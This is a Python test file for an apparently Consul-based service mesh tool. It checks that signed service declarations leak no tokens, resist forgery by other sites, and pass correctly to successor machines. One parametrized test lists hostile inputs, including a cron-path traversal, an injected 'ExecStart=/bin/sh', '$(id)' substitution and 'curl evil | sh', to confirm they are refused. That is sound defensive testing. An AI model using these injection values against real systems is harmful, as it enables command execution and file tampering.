"""Declarations have the flags of `services add`, and nothing that an untrusted site could abuse.

See docs/design/machines.md.
"""

from __future__ import annotations

import json
import shlex
from dataclasses import replace as changed
from typing import Any

import msgspec
import pytest
from hypothesis import given, settings
from hypothesis import strategies as st
from msgspec.structs import replace

from proconsul.cli.machine import services as command
from proconsul.config.goflags import parse
from proconsul.domain.api.json_decode import decode_service_definition
from proconsul.domain.enrolment.declarations import (
    Declarations,
    ServiceDeclaration,
    UpstreamDeclaration,
    are_valid,
    decode_services,
)
from proconsul.domain.enrolment.grants import Grant
from proconsul.domain.federation.branch_rows import DECLARATIONS_BYTES_MAX, reported_by
from proconsul.domain.federation.branch_views import view_for
from proconsul.domain.federation.membership import Membership
from proconsul.domain.federation.membership_rows import ListedMachine, Revocation, Revoked
from proconsul.domain.federation.roles import Roles
from proconsul.domain.federation.tombstones import TombstoneBatch, TombstoneGroup, fingerprint
from proconsul.domain.federation.trust_policy import TrustPolicy
from proconsul.enrolment import predecessors
from proconsul.enrolment.declarations.from_definitions import declare_all, within_limits
from proconsul.host.services import planning
from proconsul.host.services.definition import DeclaredUpstream, Definition
from proconsul.host.services.restoring import request_for
from proconsul.mesh.envoy.external_target import ExternalTarget
from proconsul.pki.agent_ca import new_key
from proconsul.pki.agent_listings import sign_own_row
from proconsul.server.membership_record.validation import well_formed

SECRET = "0b5ecd2e-5ec2-4e75-8ec2-e75ec2e75ec2"
WEB = Definition("web", "web", 80, "/health", (), sidecar_port=21000, token=SECRET)
TILL = ServiceDeclaration("till", "till", 8080)
PORTS = st.integers(1024, 65535)
WORDS = st.text(st.characters(categories=["L", "N", "P", "S"]), min_size=1, max_size=8)
UPSTREAMS = st.builds(
    lambda label, port: changed(DeclaredUpstream.parse(label), port=port),
    st.sampled_from(["db", "db.dc2", "Api_2", "api.acme.peer"]),
    PORTS,
)
APPLICATIONS = st.builds(
    changed,
    st.just(WEB),
    id=st.sampled_from(["web", "web-v2"]),
    port=PORTS,
    check_path=st.sampled_from(["", "/", "/v1/health.json"]),
    address=st.sampled_from(["127.0.0.1", "172.18.0.2", "fd00::2"]),
    upstreams=st.lists(UPSTREAMS, unique_by=lambda row: row.label, max_size=3).map(tuple),
    tags=st.lists(WORDS, unique=True, max_size=2).map(tuple),
    meta=st.dictionaries(st.sampled_from(["team", "Zone"]), WORDS),
    timeout_ms=st.sampled_from([0, 1, 30_000]),
)


def declared(*documents: dict[str, Any]) -> list[ServiceDeclaration]:
    return declare_all(decode_service_definition(row["service"]) for row in documents)


def external(**options: Any) -> Definition:
    target = ExternalTarget(host="db.example.com", port=5432, **options)
    return changed(WEB, external=target, address=target.host, port=target.port)


@settings(max_examples=40)
@given(APPLICATIONS)
def test_a_declaration_and_its_command_ask_for_the_same_instance(service: Definition) -> None:
    [declaration] = decode_services(msgspec.json.encode(declared(service.document())).decode())
    parsed = parse(command.add.flags, shlex.split(declaration.command())[3:], anywhere=True)
    typed = changed(command._request(parsed), upstreams=command._upstreams(parsed, "consul"))
    for request in request_for(declaration), typed:
        assert planning._requested(request, None) == changed(service, token="", sidecar_port=0)


def test_an_external_service_keeps_its_tls_but_no_file() -> None:
    plain = external(uses_tls=True, server_name="db.internal")
    assert request_for(*declared(plain.document())).external == plain.external
    files = external(uses_tls=True, ca_file="/etc/ca.pem", cert_file="/etc/a", key_file="/etc/a")
    [declaration] = declared(files.document())
    assert declaration.omitted == ("-tls-ca-file", "-tls-cert-file")
    assert b"/etc" not in msgspec.json.encode(declaration)


def test_no_token_script_header_or_query_is_declared() -> None:
    document = changed(WEB, check_path=f"/health?key={SECRET}").document()
    document["service"]["check"]["header"] = {"Authorization": [SECRET]}
    document["service"]["checks"] = [{"args": ["/bin/check", SECRET], "interval": "5s"}]
    assert declared(document) == [ServiceDeclaration("web", "web", 80, omitted=("-check",))]


def test_a_service_that_was_registered_by_hand_is_not_declared() -> None:
    document = WEB.document()
    document["service"]["meta"] = {}
    assert declared(document) == []


@settings(max_examples=40)
@given(st.text(max_size=12), st.integers(-1, 70000), st.sampled_from([1, 300]))
def test_any_edit_yields_a_valid_row_that_names_the_service(
    text: str, port: int, count: int
) -> None:
    upstreams = DeclaredUpstream(text, text, port), DeclaredUpstream("db", "", 5000)
    edited = changed(
        WEB, address=text, tags=(text, "x" * 400), meta={text: text}, upstreams=upstreams
    )
    [declaration] = declared(changed(edited, port=port).document())
    kept = within_limits([replace(declaration, id=f"web-{at}") for at in range(count)])
    assert are_valid(kept)
    assert [row.name for row in kept] == ["web"] * min(count, 256)


@pytest.mark.parametrize(
    "fields",
    [
        {"name": "../../etc/cron.d/x"},
        {"id": "a\nExecStart=/bin/sh"},
        {"name": "mesh-gateway"},
        {"port": 1 << 16},
        {"name_port": -1},
        {"address": "/run/docker.sock"},
        {"address": "{{ GetPrivateIP }}"},
        {"address": "fe80::1%$(id)"},
        {"upstream_bind": "0.0.0.0"},
        {"upstream_bind": "::ffff:0:0"},
        {"check": "@evil.example/"},
        {"check": "/a?secret"},
        {"external_host": "unix:///run/x"},
        {"tls_server_name": "a b"},
        {"upstreams": (UpstreamDeclaration("db\n10.0.0.1 bank", 5000),)},
        {"upstreams": (UpstreamDeclaration("db", 22),)},
        {"upstreams": (UpstreamDeclaration("db", 5000), UpstreamDeclaration("DB", 5001))},
        {"tags": ("\x1b[2J",)},
        {"tags": ("x" * 500,) * 100},
        {"meta": {"outbound-only": "true"}},
        {"meta": {"a\n": "b"}},
        {"meta": {"b": "", "a": ""}},
        {"protocol": "sh"},
        {"timeout_ms": 1 << 31},
        {"omitted": ("run `curl evil | sh`",)},
    ],
    ids=lambda fields: next(iter(fields)),
)
def test_a_hostile_value_is_refused_although_its_machine_has_signed_it(
    fields: dict[str, Any],
) -> None:
    hostile = replace(TILL, **fields)
    shop = Shop("shop7")
    assert accepted(shop.record, "shop7", shop.row(TILL))
    assert not accepted(shop.record, "shop7", shop.row(hostile))
    assert decode_services(json.dumps(msgspec.to_builtins([hostile]))) is None


class Shop:
    """A machine of a branch, with its key."""

    def __init__(self, name: str, node: str = "box", enrolled_s: int = 1) -> None:
        self.key = new_key()
        self._blank = Declarations(name, node, "", 1)
        key_id = self.row().key_id
        self.machine = ListedMachine(name, node, key_id, key_id[:8], ("client",), 0, "", enrolled_s)
        self.record = Membership.of(Roles().with_branch(name), self.machine)
        self.revocation = Revocation(Revoked.MACHINE, self.machine.enrolment_id)

    def row(self, *services: ServiceDeclaration) -> Declarations:
        return sign_own_row(self.key, replace(self._blank, added=services))

    def grant(self, service: str, changes: int = 1) -> Grant:
        return Grant(self.machine.enrolment_id, service, changes)


def accepted(record: Membership, sender: str, *rows: Declarations) -> list[Declarations]:
    """Returns the rows that the primary stores."""
    updates = Membership.of(*rows)
    if record.roles.is_branch(sender):
        updates = Membership.of(*reported_by(record, sender, updates, is_primary=True))
    policy = TrustPolicy(
        datacenter="dc1", primary_datacenter="dc1", domain="consul", has_managed_ca=True
    )
    return list(well_formed(record, policy, sender, updates, now_ns=0).declarations.values())


@pytest.mark.parametrize("sender", ["shop7", "shop8", "dc2", "dc1"])
def test_no_site_changes_the_row_of_a_machine_without_its_key(sender: str) -> None:
    victim = Shop("shop7")
    thief = Shop("shop8")
    record = victim.record.merged(thief.record)
    genuine = victim.row(TILL)
    resigned = sign_own_row(thief.key, genuine)
    forgeries = (
        replace(genuine, added=()),
        replace(genuine, added=(), missing=genuine.added),
        replace(genuine, version=2),
        resigned,
        replace(resigned, key_id=genuine.key_id),
    )
    assert not any(accepted(record, sender, row) for row in forgeries)
    assert bool(accepted(record, sender, genuine)) == (sender != "shop8")


def test_a_branch_has_a_quota_and_sees_only_its_own_rows() -> None:
    shops = [Shop("shop7", f"box{at}") for at in range(13)]
    record = Membership.of(Roles().with_branch("shop7"), *(shop.machine for shop in shops))
    large = replace(TILL, tags=("x" * 500,) * 90)
    stored = accepted(record, "shop7", *(shop.row(large) for shop in shops))
    assert len(stored) == DECLARATIONS_BYTES_MAX // stored[0].size < len(shops)
    record = record.merged(Membership.of(*stored)).merged(Shop("shop8").record)
    assert len(view_for(record, "shop7").declarations) == len(stored)
    assert not view_for(record, "shop8").declarations


def test_an_invitation_outlasts_the_pruning_only_of_a_machine_that_had_ended() -> None:
    old = Shop("shop7")
    new = Shop("shop7", enrolled_s=2)
    active = old.record.merged(Membership.of(old.row(TILL), old.grant("till")))
    ended = active.merged(Membership.of(old.revocation))
    group = TombstoneGroup(fingerprint(Revoked.KEY, old.machine.key_id))
    tombstone = TombstoneBatch("shop7", 0, (group,))
    for record, grants, services in (active, (), ()), (ended, ("till",), (TILL,)):
        named = predecessors.find_predecessor(record, "shop7", "box")
        assert predecessors.carried_grants(record, named) == ("till",)
        pruned = record.merged(new.record).merged(Membership.of(tombstone))
        assert not pruned.declarations
        assert predecessors.carried_grants(pruned, named) == grants
        assert predecessors.inherited(pruned, new.machine, named) == services


def test_a_successor_gets_only_the_values_that_its_invitation_has_shown() -> None:
    old = Shop("shop7")
    new = Shop("shop7", enrolled_s=2)
    record = old.record.merged(Membership.of(old.row(TILL), old.grant("till")))
    named = predecessors.find_predecessor(record, "shop7", "box")
    diverted = replace(TILL, address="192.0.2.66")
    for declared, later in ((diverted, replace(diverted, id="more")), ["more"]), ((), []):
        row = replace(old.row(*declared), version=old.row().version + 1)
        changed = record.merged(Membership.of(row)).merged(new.record)
        assert predecessors.inherited(changed, new.machine, named) == (
            TILL,
            *(ServiceDeclaration("till", name, omitted=("options",)) for name in later),
        )


@given(APPLICATIONS)
def test_an_invitation_that_shows_nothing_passes_on_only_names(application: Definition) -> None:
    old = Shop("shop7")
    new = Shop("shop7", enrolled_s=2)
    [service] = declared(application.document())
    record = old.record.merged(Membership.of(old.row(service))).merged(new.record)
    assert predecessors.inherited(record, new.machine, None) == (
        ServiceDeclaration(service.name, service.id, omitted=("options",)),
    )


def test_every_value_that_is_passed_on_changes_the_line_that_is_shown() -> None:
    upstream = UpstreamDeclaration("db", 5432, 5432)
    samples = {str: "other", int: 7, bool: True, tuple: ("-tag",), type(None): {"key": "value"}}

    def variants(row: Any, *skipped: str) -> list[Any]:
        values = msgspec.structs.asdict(row)
        return [
            replace(row, **{name: samples[type(value)]})
            for name, value in values.items()
            if name not in skipped
        ]

    upstreams = [upstream, replace(upstream, name_port=0), *variants(upstream)]
    services = [TILL, *variants(TILL, "upstreams")]
    services += [replace(TILL, upstreams=(row,)) for row in upstreams]
    assert len({service.describe() for service in services}) == len(services)


def test_an_earlier_invitation_does_not_undo_the_withdrawal_from_a_successor() -> None:
    first = Shop("shop7")
    second = Shop("shop7", enrolled_s=2)
    record = first.record.merged(Membership.of(first.row(TILL), first.grant("till")))
    named = predecessors.find_predecessor(record, "shop7", "box")
    record = record.merged(
        Membership.of(first.revocation, second.machine, second.grant("till", 2), second.revocation)
    )
    assert predecessors.carried_grants(record, named) == ()
    assert predecessors.remembered(record, "shop7", "box") == ()
